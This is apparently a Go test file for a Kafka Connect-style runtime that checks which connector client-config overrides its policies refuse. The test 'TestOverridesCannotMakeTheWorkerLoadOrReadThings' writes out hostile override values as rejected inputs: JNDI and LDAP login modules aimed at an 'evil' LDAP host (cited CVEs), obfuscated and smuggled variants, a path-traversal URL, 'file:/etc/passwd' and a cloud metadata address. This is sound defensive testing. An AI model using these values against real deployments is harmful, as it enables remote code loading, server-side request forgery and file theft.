package runtime

import (
	"maps"
	"os"
	"path/filepath"
	"slices"
	"strings"
	"testing"

	"github.com/google/go-cmp/cmp"

	"github.com/penstockio/penstock/access"
	"github.com/penstockio/penstock/runtime/providers"
)

const plainModule = `org.apache.kafka.common.security.plain.PlainLoginModule required username="u" password="p";`

func TestOverridePolicies(t *testing.T) {
	cfg := map[string]string{
		"producer.override.acks":             "1",
		"consumer.override.sasl.jaas.config": plainModule,
		"consumer.override.group.id":         "g",
		"admin.override.retries":             "1",
		"acks":                               "1",
	}
	const javaPackage = "org.apache.kafka.connect.connector.policy."

	for _, c := range []struct {
		class   string
		refused []string
	}{
		{class: ""},
		{class: "All"},
		{class: javaPackage + "AllConnectorClientConfigOverridePolicy"},
		{
			class: "None",
			refused: []string{
				"admin.override.retries", "consumer.override.group.id", "consumer.override.sasl.jaas.config", "producer.override.acks",
			},
		},
		{
			class:   "Principal",
			refused: []string{"admin.override.retries", "consumer.override.group.id", "producer.override.acks"},
		},
		{
			class:   javaPackage + "PrincipalConnectorClientConfigOverridePolicy",
			refused: []string{"admin.override.retries", "consumer.override.group.id", "producer.override.acks"},
		},
		{
			class:   "Allowlist",
			refused: []string{"admin.override.retries", "consumer.override.sasl.jaas.config"},
		},
	} {
		t.Run(c.class, func(t *testing.T) {
			policy, err := NewOverridePolicy(c.class, []string{"acks", "group.id"})
			if err != nil {
				t.Fatal(err)
			}

			if d := cmp.Diff(c.refused, slices.Sorted(maps.Keys(policy.refused(cfg)))); d != "" {
				t.Error(d)
			}
			r := &environment{cfg: Config{Overrides: policy}}
			if err := r.checkOverrides(cfg); (err != nil) != (len(c.refused) > 0) {
				t.Errorf("checkOverrides returns %v", err)
			}
		})
	}
}

func TestRefusedOverrideNamesThePolicy(t *testing.T) {
	policy, err := NewOverridePolicy("None", nil)
	if err != nil {
		t.Fatal(err)
	}

	got := policy.refused(map[string]string{"producer.override.acks": "1"})["producer.override.acks"]
	if want := "The 'None' policy does not allow 'acks' to be overridden in the connector configuration."; got.Error() != want {
		t.Errorf("got %q, want %q", got, want)
	}
}

func TestUnknownOverridePolicyIsRefused(t *testing.T) {
	_, err := NewOverridePolicy("com.example.Mine", nil)
	if err == nil || !strings.Contains(err.Error(), "connector.client.config.override.policy") {
		t.Errorf("got %v", err)
	}
}

func TestConsumerGroupOfTheWorkerCountsUnlessItIsOverridden(t *testing.T) {
	r := &environment{cfg: Config{Defaults: map[string]string{"consumer.group.id": "shared"}}}

	for want, cfg := range map[string]map[string]string{"shared": nil, "own": {consumerGroupKey: "own"}} {
		if got := r.consumerGroup("c", cfg); got != want {
			t.Errorf("got %s, want %s", got, want)
		}
	}
}

func TestOverridesCannotMakeTheWorkerLoadOrReadThings(t *testing.T) {
	allowed, other := t.TempDir(), t.TempDir()
	for _, file := range []string{allowed + "/ca.pem", other + "/worker.p12"} {
		if err := os.WriteFile(file, nil, 0o600); err != nil {
			t.Fatal(err)
		}
	}
	if err := os.Symlink(other+"/worker.p12", filepath.Join(allowed, "link")); err != nil {
		t.Fatal(err)
	}
	r := &environment{cfg: Config{
		Overrides: OverridePolicy{AllowedPaths: []string{allowed}, AllowedURLs: []string{"https://idp/token"}},
		Secrets:   providers.Resolver{Access: access.NewStore(access.Config{})},
	}}

	const jndi = `com.sun.security.auth.module.JndiLoginModule required user.provider.url="ldap://evil/a" username="u" password="canary";`
	for _, c := range []struct {
		setting, value string
		isAllowed      bool
	}{
		{"sasl.jaas.config", plainModule, true},
		{"sasl.jaas.config", `org.apache.kafka.common.security.oauthbearer.OAuthBearerLoginModule required;`, true},
		{"sasl.jaas.config", jndi, false}, // CVE-2023-25194
		{"sasl.jaas.config", `com.sun.security.auth.module.LdapLoginModule required userProvider="ldap://evil";`, false}, // CVE-2025-27818
		{"sasl.jaas.config", `"com.sun.security.auth.module.Jndi\114oginModule" required a=b;`, false},
		{"sasl.jaas.config", "/* " + plainModule + " */ " + jndi, false},
		{"sasl.jaas.config", plainModule + " " + jndi, false},
		{"sasl.jaas.config", "evil." + plainModule, false},
		{"sasl.oauthbearer.token.endpoint.url", "https://idp/token", true},
		{"sasl.oauthbearer.token.endpoint.url", "https://idp/token/../other", false}, // CVE-2025-27817
		{"sasl.oauthbearer.token.endpoint.url", "file:/etc/passwd", false},
		{"sasl.oauthbearer.jwks.endpoint.url", "http://169.254.169.254/", false},
		{"ssl.truststore.location", allowed + "/ca.pem", true},
		{"ssl.keystore.location", other + "/worker.p12", false},
		{"ssl.keystore.location", allowed + "/link", false},
		{"config.providers", "file", false}, // CVE-2024-31141
	} {
		for _, prefix := range []string{"producer.override.", "consumer.override.", "admin.override.", "value.converter.schema.registry."} {
			err := r.checkOverrides(map[string]string{prefix + c.setting: c.value})
			if (err == nil) != c.isAllowed || err != nil && strings.Contains(err.Error(), "canary") {
				t.Errorf("%s%s=%s: %v", prefix, c.setting, c.value, err)
			}
		}
	}

	if r.checkOverrides(map[string]string{"config.providers.file.class": "FileConfigProvider"}) == nil {
		t.Error("a connector may define a provider")
	}
	r.cfg.Overrides, r.cfg.Secrets.Access = OverridePolicy{}, access.NewStore(access.Config{SuperUsers: []string{"admin"}})
	if r.checkOverrides(map[string]string{"admin.override.ssl.keystore.location": allowed + "/ca.pem"}) == nil {
		t.Error("with users and without a list, a connector may name a file")
	}
}
